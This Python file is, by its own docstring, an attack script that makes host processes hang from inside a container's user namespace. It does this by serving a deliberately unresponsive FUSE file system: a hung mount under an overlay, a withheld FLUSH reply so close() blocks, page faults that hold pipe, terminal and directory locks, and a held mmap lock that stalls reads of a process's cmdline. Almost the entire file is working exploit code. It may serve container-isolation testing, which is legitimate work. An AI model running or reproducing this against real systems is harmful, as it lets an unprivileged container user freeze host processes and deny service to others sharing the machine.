"""Attack script that makes host processes hang on an unresponsive FUSE file system.

Run it in a container's user namespace. The arguments select the attack:

- MOUNT_NAMESPACE PATH: Mount a hung file system at PATH, below an overlay because host processes cannot access a
  container's FUSE mount directly.
- MOUNT_NAMESPACE PATH file: Serve a file and answer every request except FLUSH, so that close() hangs.
- PID: Write to that process's stdout from a page that never arrives, holding the pipe or terminal lock.
- DIRECTORY: List it into such a page while another process waits to create an entry, which blocks all uncached lookups.
  With a trailing slash, no process waits.
- No arguments: Hold a process's mmap lock so that reading its cmdline hangs. Any user with access to /dev/fuse can do
  this in namespaces of their own.
"""

import ctypes
import mmap
import os
import struct
import sys
import threading
import time
from pathlib import Path

_CLONE_NEWNS, _PIDFD_GETFD, _DIRECTORY = 0x20000, 438, 0o40755
_LOOKUP, _GETATTR, _OPEN, _READ, _STATFS, _INIT, _OPENDIR, _READDIR, _RELEASEDIR = 1, 3, 14, 15, 17, 26, 27, 28, 29
_FLUSH = 25
_ENOENT, _EIO, _ENOSYS = 2, 5, 38
_MOUNT_POINT = "/etc/hostname"
"""An arbitrary existing file to mount over."""
_FILE, _SIZE = 0o100644, 4096


def _attributes(mode: int, size: int) -> bytes:
    return struct.pack("<QII6Q10I", 0, 0, 0, 1, size, 0, 0, 0, 0, 0, 0, 0, mode, 1, 0, 0, 0, 0, 0)


_ANSWERS = {
    _INIT: struct.pack("<4I2H2I2H8I", 7, 31, 65536, 0, 12, 9, 65536, 1, 0, 0, *[0] * 8)[:64],
    _GETATTR: _attributes(_DIRECTORY, 0),
    _STATFS: bytes(80),
    _OPEN: bytes(16),
    _OPENDIR: bytes(16),
    _READDIR: b"",
    _RELEASEDIR: b"",
}
_LARGE = 2 << 20
_OF_FILE = {
    _LOOKUP: struct.pack("<4Q2I", 2, 0, 1, 1, 0, 0) + _attributes(_FILE, _LARGE)[16:],
    _GETATTR: _attributes(_FILE, _LARGE),
    _OPEN: struct.pack("<QII", 1, 1, 0),  # Direct I/O, which allows short reads.
    _READ: bytes(4096),
}
"""FUSE replies to lookups and to requests for the file."""
_libc = ctypes.CDLL(None, use_errno=True)


def _mount(source: bytes, target: str, kind: bytes, options: str) -> None:
    if _libc.mount(source, target.encode(), kind, 0, options.encode()):
        number = ctypes.get_errno()
        raise OSError(number, os.strerror(number), target)


def _answer(requests: int, answers: dict[int, bytes], of_file: dict[int, bytes] | None = None, never: int = 0) -> int:
    """Answer one pending FUSE request and return its opcode, or 0 if there is none.

    `of_file` overrides `answers` for lookups and file requests. The opcode `never` gets no reply.
    """
    try:
        request = os.read(requests, 1 << 17)
    except BlockingIOError:
        time.sleep(0.001)
        return 0
    _, kind, unique, node = struct.unpack_from("<IIQQ", request)
    if kind == never:
        return int(kind)
    body = (answers | (of_file or {}) if node > 1 or kind == _LOOKUP else answers).get(kind)
    error = 0 if body is not None else -{_LOOKUP: _ENOENT, _READ: _EIO}.get(kind, _ENOSYS)
    os.write(requests, struct.pack("<IiQ", 16 + len(body or b""), error, unique) + (body or b""))
    return int(kind)


def _mount_fuse_file() -> int:
    """Mount a single-file FUSE file system at `_MOUNT_POINT` and return its /dev/fuse descriptor."""
    requests = os.open("/dev/fuse", os.O_RDWR)
    _mount(b"none", _MOUNT_POINT, b"fuse", f"fd={requests},rootmode=100000,user_id=0,group_id=0")
    return requests


_pages: list[mmap.mmap] = []
"""Keeps the mappings alive for the lifetime of the process."""


def _map_fuse_file() -> int:
    """Map the FUSE file and return the address of its first page."""
    with open(_MOUNT_POINT, "rb") as file:
        _pages.append(mmap.mmap(file.fileno(), _SIZE, flags=mmap.MAP_PRIVATE))
    return ctypes.addressof(ctypes.c_char.from_buffer(_pages[-1]))


def hold_lock(target: str) -> None:
    """Make the kernel hold a lock of `target` during a page fault that never completes, then report readiness."""
    is_process = target.isdigit()
    held = _libc.syscall(_PIDFD_GETFD, os.pidfd_open(int(target)), 1, 0) if is_process else os.open(target, os.O_RDONLY)
    assert held >= 0 and _libc.unshare(_CLONE_NEWNS) == 0
    requests = _mount_fuse_file()
    if not os.fork():
        os.close(requests)  # Let everything unblock when the FUSE server exits.
        (_libc.write if is_process else _libc.getdents64)(held, ctypes.c_void_p(_map_fuse_file()), _SIZE)
        os._exit(0)
    while _answer(requests, _ANSWERS | {_GETATTR: _attributes(_FILE, _SIZE)}, never=_READ) != _READ:
        continue
    if not is_process and not target.endswith("/"):
        _block_on_mkdir(target, requests)
    print("deaf", flush=True)
    time.sleep(60)


def _block_on_mkdir(directory: str, requests: int) -> None:
    """Make a child process block on the directory's lock by creating an entry.

    A thread could not be killed and would keep `requests` open. In cgroup directories, newer kernels do not block the
    child, so it exits.
    """
    child = os.fork()
    if not child:
        os.close(requests)
        Path(directory, "new").mkdir()
        os._exit(0)
    while Path(f"/proc/{child}/stat").read_text().rpartition(") ")[2][0] not in "DZ":
        time.sleep(0.001)


def lock_memory() -> None:
    """Hold the mmap lock, then report readiness. The kernel keeps the lock only for the third read of a page."""
    requests = _mount_fuse_file()
    if not os.fork():
        _touch()
    reads = 0
    while reads < 2:
        reads += _answer(requests, _ANSWERS | {_GETATTR: _attributes(_FILE, _SIZE)}) == _READ
    time.sleep(0.2)  # Let the third read start and the other thread queue for the lock.
    print("deaf", flush=True)
    time.sleep(60)


def _touch() -> None:
    """Fault on the file in one thread and remap memory in another, so that readers of the memory block."""
    threading.Thread(target=_libc.strlen, args=(ctypes.c_void_p(_map_fuse_file()),)).start()
    while True:
        mmap.mmap(-1, _SIZE).close()


def main(namespace: str, path: str, file: str = "") -> None:
    """Mount the hung file system at `path`, then report readiness."""
    assert _libc.setns(os.open(namespace, os.O_RDONLY), _CLONE_NEWNS) == 0
    for directory in ("/tmp/deaf", "/tmp/empty"):
        os.makedirs(directory, exist_ok=True)  # noqa: PTH103
    requests = os.open("/dev/fuse", os.O_RDWR)
    _mount(b"none", "/tmp/deaf", b"fuse", f"fd={requests},rootmode=40000,user_id=0,group_id=0")
    child = os.fork()
    if not child:
        _mount(b"none", path, b"overlay", "lowerdir=/tmp/deaf:/tmp/empty")
        os._exit(0)
    os.set_blocking(requests, False)
    while os.waitpid(child, os.WNOHANG) == (0, 0):
        _answer(requests, _ANSWERS)
    print("deaf", flush=True)
    end = time.monotonic() + 60
    while time.monotonic() < end:
        _answer(requests, _ANSWERS, _OF_FILE, never=_FLUSH) if file else time.sleep(1)


if __name__ == "__main__":
    (lock_memory, hold_lock, main, main)[len(sys.argv) - 1](*sys.argv[1:])
